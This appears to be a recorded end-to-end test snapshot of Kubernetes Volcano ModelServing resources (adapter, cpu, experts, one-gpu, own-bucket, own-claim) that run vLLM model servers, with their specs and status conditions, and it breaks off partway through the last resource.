# Written by hack/record-release.sh
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  annotations:
    kubectl.kubernetes.io/last-applied-configuration: |
      {"apiVersion":"workload.serving.volcano.sh/v1alpha1","kind":"ModelServing","metadata":{"name":"adapter","namespace":"e2e-v6npp"},"spec":{"gatewayRef":{"host":"llm.e2e-v6npp.internal","models":["adapter"],"name":"llm","paths":["/v1"],"sectionName":"http"},"minReadySeconds":60,"plugins":[{"name":"vllm"}],"recoveryPolicy":"None","rolloutStrategy":{"rollingUpdateConfiguration":{"maxSurge":1,"maxUnavailable":0}},"schedulerName":"volcano","template":{"leaveFailingNodes":true,"roles":[{"entryTemplate":{"spec":{"affinity":{"nodeAffinity":{"requiredDuringSchedulingIgnoredDuringExecution":{"nodeSelectorTerms":[{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"Gt","values":["76184"]}]},{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"DoesNotExist"}]}]}}},"containers":[{"args":["--enable-lora","--lora-modules=adapter=org/adapter","--max-lora-rank=16","--max-model-len=auto","--enable-auto-tool-choice","--tool-call-parser=hermes","--reasoning-parser=qwen3"],"env":[{"name":"HF_ENDPOINT","value":"http://127.0.0.1:40851"}],"image":"vllm/vllm-openai:v0.36.0","name":"vllm","resources":{"limits":{"nvidia.com/gpu":1},"requests":{"cpu":"1","memory":"6Gi"}}}]}},"name":"server"}]},"weights":{"additional":[{"include":["adapter_config.json","adapter_model.safetensors"],"model":"org/adapter","revision":"1111111111111111111111111111111111111111"}],"model":"org/dense"}}}
  creationTimestamp: "2027-01-04T14:57:38Z"
  generation: 1
  name: adapter
  namespace: e2e-v6npp
  uid: fb9baa0e-3a31-4e05-9443-4052b5e840bd
spec:
  gatewayRef:
    host: llm.e2e-v6npp.internal
    models:
    - adapter
    name: llm
    paths:
    - /v1
    sectionName: http
  minReadySeconds: 60
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: None
  replicas: 1
  revisionHistoryLimit: 10
  rolloutStrategy:
    rollingUpdateConfiguration:
      maxSurge: 1
      maxUnavailable: 0
    type: ServingGroupRollingUpdate
  schedulerName: volcano
  template:
    leaveFailingNodes: true
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - --enable-lora
            - --lora-modules=adapter=org/adapter
            - --max-lora-rank=16
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:40851
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
      name: server
      replicas: 1
  weights:
    additional:
    - include:
      - adapter_config.json
      - adapter_model.safetensors
      model: org/adapter
      revision: "1111111111111111111111111111111111111111"
    model: org/dense
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-04T14:57:38Z"
    message: no ServingGroup is waiting for revision adapter-54cdbcc66c
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-04T14:57:39Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-04T14:57:39Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-04T14:57:39Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-04T14:57:38Z"
    message: Gateway controller "gangway.dev/gateway-controller" has not reported
      a status for HTTPRoute "adapter" yet
    observedGeneration: 1
    reason: WaitingForGatewayController
    status: "False"
    type: RouteReady
  - lastTransitionTime: "2027-01-04T14:57:38Z"
    message: org/dense (with org/adapter) is downloaded to each Pod, at commit 1111111111111111111111111111111111111111
    observedGeneration: 1
    reason: Resolved
    status: "True"
    type: WeightsReady
  - lastTransitionTime: "2027-01-04T14:57:38Z"
    message: asks for host "llm.e2e-v6npp.internal" on listener "http" of Gateway
      e2e-v6npp/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-04T14:57:38Z"
    message: 'WaitingForGatewayController: Gateway controller "gangway.dev/gateway-controller"
      has not reported a status for HTTPRoute "adapter" yet'
    observedGeneration: 1
    reason: RouteNotReady
    status: "False"
    type: Ready
  currentReplicas: 1
  currentRevision: adapter-54cdbcc66c
  host:
    admitted: true
    claim: e2e-v6npp/llm/http/llm.e2e-v6npp.internal
    models:
    - adapter
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=adapter,modelserving.volcano.sh/role-id=server-0
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: adapter-54cdbcc66c
  updatedReplicas: 1
  weights:
  - additional:
    - commit: "1111111111111111111111111111111111111111"
      include:
      - adapter_config.json
      - adapter_model.safetensors
      model: org/adapter
      revision: "1111111111111111111111111111111111111111"
    bytes: 9
    claimName: ""
    commit: "1111111111111111111111111111111111111111"
    engineFormat: Auto
    lastJobTime: "2027-01-04T14:57:38Z"
    model: org/dense
    revision: main
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  annotations:
    kubectl.kubernetes.io/last-applied-configuration: |
      {"apiVersion":"workload.serving.volcano.sh/v1alpha1","kind":"ModelServing","metadata":{"name":"cpu","namespace":"e2e-v6npp"},"spec":{"gatewayRef":{"host":"llm.e2e-v6npp.internal","models":["cpu"],"name":"llm","paths":["/v1"],"sectionName":"http"},"minReadySeconds":60,"plugins":[{"name":"vllm"}],"recoveryPolicy":"None","rolloutStrategy":{"rollingUpdateConfiguration":{"maxSurge":1,"maxUnavailable":0}},"schedulerName":"volcano","template":{"leaveFailingNodes":true,"roles":[{"entryTemplate":{"spec":{"containers":[{"args":["--max-model-len=auto","--enable-auto-tool-choice","--tool-call-parser=hermes","--reasoning-parser=qwen3"],"env":[{"name":"HF_ENDPOINT","value":"http://127.0.0.1:40851"},{"name":"VLLM_CPU_KVCACHE_SPACE","value":"1"}],"image":"vllm/vllm-openai-cpu:v0.36.0","name":"vllm","resources":{"requests":{"cpu":"1","memory":"5Gi"}}}]}},"name":"server"}]},"weights":{"model":"org/dense"}}}
  creationTimestamp: "2027-01-04T14:57:51Z"
  generation: 1
  name: cpu
  namespace: e2e-v6npp
  uid: e2816d08-d5ff-4071-97ce-956ed19589d9
spec:
  gatewayRef:
    host: llm.e2e-v6npp.internal
    models:
    - cpu
    name: llm
    paths:
    - /v1
    sectionName: http
  minReadySeconds: 60
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: None
  replicas: 1
  revisionHistoryLimit: 10
  rolloutStrategy:
    rollingUpdateConfiguration:
      maxSurge: 1
      maxUnavailable: 0
    type: ServingGroupRollingUpdate
  schedulerName: volcano
  template:
    leaveFailingNodes: true
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          containers:
          - args:
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:40851
            - name: VLLM_CPU_KVCACHE_SPACE
              value: "1"
            image: vllm/vllm-openai-cpu:v0.36.0
            name: vllm
            resources:
              requests:
                cpu: "1"
                memory: 5Gi
      name: server
      replicas: 1
  weights:
    model: org/dense
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-04T14:57:51Z"
    message: no ServingGroup is waiting for revision cpu-6c8858b97b
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-04T14:57:51Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-04T14:57:51Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-04T14:57:51Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-04T14:57:51Z"
    message: Gateway controller "gangway.dev/gateway-controller" has not reported
      a status for HTTPRoute "cpu" yet
    observedGeneration: 1
    reason: WaitingForGatewayController
    status: "False"
    type: RouteReady
  - lastTransitionTime: "2027-01-04T14:57:51Z"
    message: org/dense is downloaded to each Pod, at commit 1111111111111111111111111111111111111111
    observedGeneration: 1
    reason: Resolved
    status: "True"
    type: WeightsReady
  - lastTransitionTime: "2027-01-04T14:57:51Z"
    message: asks for host "llm.e2e-v6npp.internal" on listener "http" of Gateway
      e2e-v6npp/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-04T14:57:51Z"
    message: 'WaitingForGatewayController: Gateway controller "gangway.dev/gateway-controller"
      has not reported a status for HTTPRoute "cpu" yet'
    observedGeneration: 1
    reason: RouteNotReady
    status: "False"
    type: Ready
  currentReplicas: 1
  currentRevision: cpu-6c8858b97b
  host:
    admitted: true
    claim: e2e-v6npp/llm/http/llm.e2e-v6npp.internal
    models:
    - cpu
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=cpu,modelserving.volcano.sh/role-id=server-0
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: cpu-6c8858b97b
  updatedReplicas: 1
  weights:
  - bytes: 9
    claimName: ""
    commit: "1111111111111111111111111111111111111111"
    engineFormat: Auto
    lastJobTime: "2027-01-04T14:57:51Z"
    model: org/dense
    revision: main
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  annotations:
    kubectl.kubernetes.io/last-applied-configuration: |
      {"apiVersion":"workload.serving.volcano.sh/v1alpha1","kind":"ModelServing","metadata":{"name":"experts","namespace":"e2e-v6npp"},"spec":{"gatewayRef":{"host":"llm.e2e-v6npp.internal","models":["experts"],"name":"llm","paths":["/v1"],"sectionName":"http"},"minReadySeconds":60,"plugins":[{"name":"vllm"}],"recoveryPolicy":"None","rolloutStrategy":{"rollingUpdateConfiguration":{"maxSurge":1,"maxUnavailable":0}},"schedulerName":"volcano","template":{"leaveFailingNodes":true,"roles":[{"entryTemplate":{"spec":{"affinity":{"nodeAffinity":{"requiredDuringSchedulingIgnoredDuringExecution":{"nodeSelectorTerms":[{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"Gt","values":["76184"]}]},{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"DoesNotExist"}]}]}}},"containers":[{"args":["--data-parallel-size=2","--enable-expert-parallel","--max-model-len=auto","--enable-auto-tool-choice","--tool-call-parser=hermes","--reasoning-parser=qwen3"],"env":[{"name":"HF_ENDPOINT","value":"http://127.0.0.1:40851"}],"image":"vllm/vllm-openai:v0.36.0","name":"vllm","resources":{"limits":{"nvidia.com/gpu":2},"requests":{"cpu":"2","memory":"12Gi"}}}]}},"name":"server"}]},"weights":{"claimName":"models","model":"org/experts"}}}
  creationTimestamp: "2027-01-04T14:57:36Z"
  generation: 1
  name: experts
  namespace: e2e-v6npp
  uid: 627d2e6e-348d-48c6-913a-95adbdb92280
spec:
  gatewayRef:
    host: llm.e2e-v6npp.internal
    models:
    - experts
    name: llm
    paths:
    - /v1
    sectionName: http
  minReadySeconds: 60
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: None
  replicas: 1
  revisionHistoryLimit: 10
  rolloutStrategy:
    rollingUpdateConfiguration:
      maxSurge: 1
      maxUnavailable: 0
    type: ServingGroupRollingUpdate
  schedulerName: volcano
  template:
    leaveFailingNodes: true
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - --data-parallel-size=2
            - --enable-expert-parallel
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:40851
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "2"
              requests:
                cpu: "2"
                memory: 12Gi
      name: server
      replicas: 1
  weights:
    claimName: models
    model: org/experts
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-04T14:57:36Z"
    message: no ServingGroup is waiting for revision experts-75c6c6bd8d
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-04T14:57:37Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-04T14:57:37Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-04T14:57:37Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-04T14:57:36Z"
    message: Gateway controller "gangway.dev/gateway-controller" has not reported
      a status for HTTPRoute "experts" yet
    observedGeneration: 1
    reason: WaitingForGatewayController
    status: "False"
    type: RouteReady
  - lastTransitionTime: "2027-01-04T14:57:37Z"
    message: claim "models" has org/experts at commit 1111111111111111111111111111111111111111
    observedGeneration: 1
    reason: Downloaded
    status: "True"
    type: WeightsReady
  - lastTransitionTime: "2027-01-04T14:57:36Z"
    message: asks for host "llm.e2e-v6npp.internal" on listener "http" of Gateway
      e2e-v6npp/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-04T14:57:36Z"
    message: 'WaitingForGatewayController: Gateway controller "gangway.dev/gateway-controller"
      has not reported a status for HTTPRoute "experts" yet'
    observedGeneration: 1
    reason: RouteNotReady
    status: "False"
    type: Ready
  currentReplicas: 1
  currentRevision: experts-75c6c6bd8d
  host:
    admitted: true
    claim: e2e-v6npp/llm/http/llm.e2e-v6npp.internal
    models:
    - experts
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=experts,modelserving.volcano.sh/role-id=server-0
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: experts-75c6c6bd8d
  updatedReplicas: 1
  weights:
  - claimName: models
    commit: "1111111111111111111111111111111111111111"
    engineFormat: Auto
    lastJobTime: "2027-01-04T14:57:36Z"
    model: org/experts
    revision: main
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  annotations:
    kubectl.kubernetes.io/last-applied-configuration: |
      {"apiVersion":"workload.serving.volcano.sh/v1alpha1","kind":"ModelServing","metadata":{"name":"one-gpu","namespace":"e2e-v6npp"},"spec":{"gatewayRef":{"host":"llm.e2e-v6npp.internal","models":["one-gpu"],"name":"llm","paths":["/v1"],"sectionName":"http"},"minReadySeconds":60,"plugins":[{"name":"vllm"}],"recoveryPolicy":"None","rolloutStrategy":{"rollingUpdateConfiguration":{"maxSurge":1,"maxUnavailable":0}},"schedulerName":"volcano","template":{"leaveFailingNodes":true,"roles":[{"entryTemplate":{"spec":{"affinity":{"nodeAffinity":{"requiredDuringSchedulingIgnoredDuringExecution":{"nodeSelectorTerms":[{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"Gt","values":["76184"]}]},{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"DoesNotExist"}]}]}}},"containers":[{"args":["--max-model-len=auto","--enable-auto-tool-choice","--tool-call-parser=hermes","--reasoning-parser=qwen3"],"env":[{"name":"HF_ENDPOINT","value":"http://127.0.0.1:40851"}],"image":"vllm/vllm-openai:v0.36.0","name":"vllm","resources":{"limits":{"nvidia.com/gpu":1},"requests":{"cpu":"1","memory":"6Gi"}}}]}},"name":"server"}]},"weights":{"model":"org/dense"}}}
  creationTimestamp: "2027-01-04T14:57:49Z"
  generation: 1
  name: one-gpu
  namespace: e2e-v6npp
  uid: 3cb7f6ed-20de-41d5-8f97-56387af37995
spec:
  gatewayRef:
    host: llm.e2e-v6npp.internal
    models:
    - one-gpu
    name: llm
    paths:
    - /v1
    sectionName: http
  minReadySeconds: 60
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: None
  replicas: 1
  revisionHistoryLimit: 10
  rolloutStrategy:
    rollingUpdateConfiguration:
      maxSurge: 1
      maxUnavailable: 0
    type: ServingGroupRollingUpdate
  schedulerName: volcano
  template:
    leaveFailingNodes: true
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: HF_ENDPOINT
              value: http://127.0.0.1:40851
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
      name: server
      replicas: 1
  weights:
    model: org/dense
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-04T14:57:49Z"
    message: no ServingGroup is waiting for revision one-gpu-6cd96b8f9d
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-04T14:57:50Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-04T14:57:50Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-04T14:57:50Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-04T14:57:49Z"
    message: Gateway controller "gangway.dev/gateway-controller" has not reported
      a status for HTTPRoute "one-gpu" yet
    observedGeneration: 1
    reason: WaitingForGatewayController
    status: "False"
    type: RouteReady
  - lastTransitionTime: "2027-01-04T14:57:49Z"
    message: org/dense is downloaded to each Pod, at commit 1111111111111111111111111111111111111111
    observedGeneration: 1
    reason: Resolved
    status: "True"
    type: WeightsReady
  - lastTransitionTime: "2027-01-04T14:57:49Z"
    message: asks for host "llm.e2e-v6npp.internal" on listener "http" of Gateway
      e2e-v6npp/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-04T14:57:49Z"
    message: 'WaitingForGatewayController: Gateway controller "gangway.dev/gateway-controller"
      has not reported a status for HTTPRoute "one-gpu" yet'
    observedGeneration: 1
    reason: RouteNotReady
    status: "False"
    type: Ready
  currentReplicas: 1
  currentRevision: one-gpu-6cd96b8f9d
  host:
    admitted: true
    claim: e2e-v6npp/llm/http/llm.e2e-v6npp.internal
    models:
    - one-gpu
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=one-gpu,modelserving.volcano.sh/role-id=server-0
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: one-gpu-6cd96b8f9d
  updatedReplicas: 1
  weights:
  - bytes: 9
    claimName: ""
    commit: "1111111111111111111111111111111111111111"
    engineFormat: Auto
    lastJobTime: "2027-01-04T14:57:49Z"
    model: org/dense
    revision: main
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  annotations:
    kubectl.kubernetes.io/last-applied-configuration: |
      {"apiVersion":"workload.serving.volcano.sh/v1alpha1","kind":"ModelServing","metadata":{"name":"own-bucket","namespace":"e2e-v6npp"},"spec":{"gatewayRef":{"host":"llm.e2e-v6npp.internal","models":["own-bucket"],"name":"llm","paths":["/v1"],"sectionName":"http"},"minReadySeconds":60,"plugins":[{"name":"vllm"}],"recoveryPolicy":"None","rolloutStrategy":{"rollingUpdateConfiguration":{"maxSurge":1,"maxUnavailable":0}},"schedulerName":"volcano","template":{"leaveFailingNodes":true,"roles":[{"entryTemplate":{"spec":{"affinity":{"nodeAffinity":{"requiredDuringSchedulingIgnoredDuringExecution":{"nodeSelectorTerms":[{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"Gt","values":["76184"]}]},{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"DoesNotExist"}]}]}}},"containers":[{"args":["s3://models/tuned","--max-model-len=auto","--enable-auto-tool-choice","--tool-call-parser=hermes","--reasoning-parser=qwen3"],"env":[{"name":"RUNAI_STREAMER_MEMORY_LIMIT","value":"0"}],"envFrom":[{"secretRef":{"name":"bucket"}}],"image":"vllm/vllm-openai:v0.36.0","name":"vllm","resources":{"limits":{"nvidia.com/gpu":1},"requests":{"cpu":"1","memory":"6Gi"}}}]}},"name":"server"}]}}}
  creationTimestamp: "2027-01-04T14:57:41Z"
  generation: 1
  name: own-bucket
  namespace: e2e-v6npp
  uid: 1ce0a003-36fe-4aa0-83ee-0fe0ea7a36a6
spec:
  gatewayRef:
    host: llm.e2e-v6npp.internal
    models:
    - own-bucket
    name: llm
    paths:
    - /v1
    sectionName: http
  minReadySeconds: 60
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: None
  replicas: 1
  revisionHistoryLimit: 10
  rolloutStrategy:
    rollingUpdateConfiguration:
      maxSurge: 1
      maxUnavailable: 0
    type: ServingGroupRollingUpdate
  schedulerName: volcano
  template:
    leaveFailingNodes: true
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - s3://models/tuned
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: RUNAI_STREAMER_MEMORY_LIMIT
              value: "0"
            envFrom:
            - secretRef:
                name: bucket
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
      name: server
      replicas: 1
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-04T14:57:41Z"
    message: no ServingGroup is waiting for revision own-bucket-689fd84fd6
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-04T14:57:41Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-04T14:57:41Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-04T14:57:41Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-04T14:57:41Z"
    message: Gateway controller "gangway.dev/gateway-controller" has not reported
      a status for HTTPRoute "own-bucket" yet
    observedGeneration: 1
    reason: WaitingForGatewayController
    status: "False"
    type: RouteReady
  - lastTransitionTime: "2027-01-04T14:57:41Z"
    message: asks for host "llm.e2e-v6npp.internal" on listener "http" of Gateway
      e2e-v6npp/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-04T14:57:41Z"
    message: 'WaitingForGatewayController: Gateway controller "gangway.dev/gateway-controller"
      has not reported a status for HTTPRoute "own-bucket" yet'
    observedGeneration: 1
    reason: RouteNotReady
    status: "False"
    type: Ready
  currentReplicas: 1
  currentRevision: own-bucket-689fd84fd6
  host:
    admitted: true
    claim: e2e-v6npp/llm/http/llm.e2e-v6npp.internal
    models:
    - own-bucket
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=own-bucket,modelserving.volcano.sh/role-id=server-0
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: own-bucket-689fd84fd6
  updatedReplicas: 1
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  annotations:
    kubectl.kubernetes.io/last-applied-configuration: |
      {"apiVersion":"workload.serving.volcano.sh/v1alpha1","kind":"ModelServing","metadata":{"name":"own-claim","namespace":"e2e-v6npp"},"spec":{"gatewayRef":{"host":"llm.e2e-v6npp.internal","models":["own-claim"],"name":"llm","paths":["/v1"],"sectionName":"http"},"minReadySeconds":60,"plugins":[{"name":"vllm"}],"recoveryPolicy":"None","rolloutStrategy":{"rollingUpdateConfiguration":{"maxSurge":1,"maxUnavailable":0}},"schedulerName":"volcano","template":{"leaveFailingNodes":true,"roles":[{"entryTemplate":{"spec":{"affinity":{"nodeAffinity":{"requiredDuringSchedulingIgnoredDuringExecution":{"nodeSelectorTerms":[{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"Gt","values":["76184"]}]},{"matchExpressions":[{"key":"nvidia.com/gpu.memory","operator":"DoesNotExist"}]}]}}},"containers":[{"args":["/mnt/weights/tuned","--max-model-len=auto","--enable-auto-tool-choice","--tool-call-parser=hermes","--reasoning-parser=qwen3"],"env":[{"name":"HF_HUB_OFFLINE","value":"1"}],"image":"vllm/vllm-openai:v0.36.0","name":"vllm","resources":{"limits":{"nvidia.com/gpu":1},"requests":{"cpu":"1","memory":"6Gi"}},"volumeMounts":[{"mountPath":"/mnt/weights","name":"weights","readOnly":true}]}],"volumes":[{"name":"weights","persistentVolumeClaim":{"claimName":"models","readOnly":true}}]}},"name":"server"}]}}}
  creationTimestamp: "2027-01-04T14:57:42Z"
  generation: 1
  name: own-claim
  namespace: e2e-v6npp
  uid: b7d1475f-9e33-483b-ad0b-701a91c5025f
spec:
  gatewayRef:
    host: llm.e2e-v6npp.internal
    models:
    - own-claim
    name: llm
    paths:
    - /v1
    sectionName: http
  minReadySeconds: 60
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: None
  replicas: 1
  revisionHistoryLimit: 10
  rolloutStrategy:
    rollingUpdateConfiguration:
      maxSurge: 1
      maxUnavailable: 0
    type: ServingGroupRollingUpdate
  schedulerName: volcano
  template:
    leaveFailingNodes: true
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          affinity:
            nodeAffinity:
              requiredDuringSchedulingIgnoredDuringExecution:
                nodeSelectorTerms:
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: Gt
                    values:
                    - "76184"
                - matchExpressions:
                  - key: nvidia.com/gpu.memory
                    operator: DoesNotExist
          containers:
          - args:
            - /mnt/weights/tuned
            - --max-model-len=auto
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            env:
            - name: HF_HUB_OFFLINE
              value: "1"
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                cpu: "1"
                memory: 6Gi
            volumeMounts:
            - mountPath: /mnt/weights
              name: weights
              readOnly: true
          volumes:
          - name: weights
            persistentVolumeClaim:
              claimName: models
              readOnly: true
      name: server
      replicas: 1
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-04T14:57:42Z"
    message: no ServingGroup is waiting for revision own-claim-599d75bf5c
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-04T14:57:43Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-04T14:57:43Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-04T14:57:43Z"
    message: the gangs of all ServingGroups are scheduled
